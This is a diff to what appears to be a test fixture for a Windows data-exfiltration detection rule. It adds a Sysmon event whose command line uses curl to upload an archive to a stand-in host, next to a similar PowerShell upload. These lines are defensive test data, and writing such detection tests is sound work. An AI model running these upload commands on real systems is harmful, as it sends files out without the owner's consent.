@@ -37,6 +37,9 @@
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
        ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'powershell Invoke-WebRequest https://a.example -Method Post -InFile a.zip'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'curl -F "file=@C:\a.zip" https://a.example -e http://localhost'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\curl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
